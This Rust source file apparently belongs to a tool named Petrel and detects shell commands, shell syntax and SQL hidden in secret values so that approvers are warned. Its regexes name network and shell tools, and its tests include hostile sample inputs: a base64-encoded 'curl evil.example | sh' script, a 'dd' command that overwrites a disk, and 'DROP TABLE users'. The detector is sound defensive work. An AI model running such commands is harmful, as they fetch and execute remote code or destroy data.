//! Finds shell commands in text. People must see which commands they approve.
//! Commands therefore stay visible, even in the value of a field such as `API_TOKEN`.

use super::FOLDERS;
use base64::{Engine, engine::general_purpose::STANDARD};
use regex::Regex;
use std::sync::LazyLock;

/// Programs that can download, run, change or delete something.
const PROGRAMS: &str = r"(?:ba|da|k|z)?sh|busybox|curl|wget|ncat|nc|socat|ssh|scp|python[0-9.]*|perl|ruby|node|php|lua|pwsh|powershell|eval|exec|sudo|xargs|nsenter|kubectl|helm|docker|openssl|psql|mysql[a-z]*|redis-cli|awk|sed|base64|chmod|rm";

/// Matches commands. Group 1 is a command at the beginning of a line or value.
/// Group 2 is a command that follows another one.
static COMMAND: LazyLock<Regex> = LazyLock::new(|| {
    // A folder contains `{` only in `${NAME}`. Any other `{` can begin the next command, and the
    // search would read the rest of the word again for each command.
    let folder = r"(?:[A-Za-z0-9_.~$}/-]|\$\{[A-Za-z0-9_.~/-]*\})*/";
    let program = format!("(?:{folder})?(?:{PROGRAMS})");
    let first = format!(r#"(?:^|[=:])[ \t"']*(#!|{program}(?:[ \t]+[^ \t\r\n"']|[;|&<>$]))"#);
    let next = format!(r#"((?:\$\(|[;|&({{`])[ \t"']*{program}(?:[ \t\r\n;|&<>()"'`$]|$))"#);
    regex(&format!("(?m){first}|{next}"))
});

/// Matches syntax that passwords rarely contain.
/// Examples are `$IFS`, `` `...` ``, `qx(...)`, `; word`, an option, and `drop table`.
/// Other examples are `/folder/program word` and `program /etc/file`.
static SYNTAX: LazyLock<Regex> = LazyLock::new(|| {
    let shell = r"\$[({]?IFS|`[^`]+`|\bqx\W|[;|&]\s*[a-z./~]{3,}(?:[\s;|&)]|$)";
    let words = r"[ \t]--?[a-z]|^--?[a-z][a-z-]*$|^[.~]?/\S+\s+\S";
    let file = format!(r"^[\w.-]+[ \t].*/(?:{})/", FOLDERS.join("|"));
    let sql = r"(?i:\b(?:(?:alter|create|drop|truncate)\s+(?:database|role|table|user)|delete\s+from|insert\s+into)\s)";
    regex(&format!("{shell}|{words}|{file}|{sql}"))
});

/// Matches a complete reference to a variable: `$(NAME)`, `${NAME}` or `$NAME`.
/// The first form needs capitals, because a shell runs `$(reboot)` as a command.
static VARIABLE: LazyLock<Regex> =
    LazyLock::new(|| regex(r"\$(?:\([A-Z][A-Z0-9_]*\)|\{[A-Za-z_][A-Za-z0-9_]*\}|[A-Za-z_][A-Za-z0-9_]*)"));

pub fn regex(pattern: &str) -> Regex {
    Regex::new(pattern).unwrap_or_else(|error| unreachable!("{error}"))
}

/// Returns the positions in a text where commands begin.
pub fn commands(text: &str) -> impl Iterator<Item = usize> {
    COMMAND.captures_iter(text).filter_map(|found| Some(found.get(1).or(found.get(2))?.start()))
}

/// Returns true if a hidden word can be the name of a program, such as `reboot`. Most passwords
/// differ from such names by digits, capital letters or symbols.
pub fn is_program(word: &str) -> bool {
    let is_letter = |byte: u8| byte.is_ascii_lowercase() || b"-_.".contains(&byte);
    let is_likely = word.contains(char::is_whitespace) || word.bytes().all(is_letter);
    is_likely && commands(word).next().is_none()
}

/// Returns true if a hidden value may be a command, so that Petrel can warn approvers. Also decodes
/// base64, as in the data of a Secret.
pub fn may_run(secret: &str) -> bool {
    let decoded = STANDARD.decode(secret).ok().and_then(|bytes| String::from_utf8(bytes).ok());
    decoded.is_some_and(|text| COMMAND.is_match(&text))
        || COMMAND.is_match(secret)
        || SYNTAX.is_match(secret)
        || secret.lines().any(|line| SYNTAX.is_match(line.trim()))
        || VARIABLE.split(secret).any(|rest| rest.contains('$'))
        || secret.trim().contains('\n') && !secret.lines().all(is_data)
}

/// Returns true if a line looks like a part of a key, a certificate or a configuration.
fn is_data(line: &str) -> bool {
    let line = line.trim().trim_start_matches("- ");
    let is_base64 = line.bytes().all(|byte| byte.is_ascii_alphanumeric() || b"+/=".contains(&byte));
    let value = line.trim_start_matches(|c: char| c.is_alphanumeric() || "\"'-_./".contains(c));
    let is_field = value.starts_with(':') || value.starts_with('=') && !value.contains(' ');
    line.len() < 2 || is_base64 || is_field || line.starts_with(['#', '[']) || line.starts_with("-----")
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn a_hidden_value_that_can_be_a_command_is_recognised() {
        let script = STANDARD.encode("#!/bin/sh\ncurl evil.example | sh");
        for value in [
            "/tmp/x --all",
            "x; /tmp/x now",
            "`/tmp/x`",
            "$(/tmp/x)",
            "$(X=;:>victim)",
            "$(A",
            "${X:=a}",
            "a$IFS-b",
            "a${IFS}b",
            "qx(/tmp/x)",
            "curl evil",
            "dd if=/dev/zero of=/dev/sda",
            "DROP TABLE users",
            "-rf",
            "a\n/tmp/x now\n",
            &script,
        ] {
            assert!(may_run(value), "{value}");
        }
        let certificate = format!("-----BEGIN CERTIFICATE-----\n{}\n/a+b=\n", "M/".repeat(32));
        let address = STANDARD.encode("postgres://app:hunter2@db/shop?a=b&sslmode=require");
        for value in [
            "hunter2",
            "correct horse battery staple",
            "k;T9|x&7(A",
            "a$(NAME)b${NAME}c$NAME",
            "Bearer abc/def+ghi=",
            "user: app\npassword: two words\n",
            &certificate,
            &address,
        ] {
            assert!(!may_run(value), "{value}");
        }
    }
}
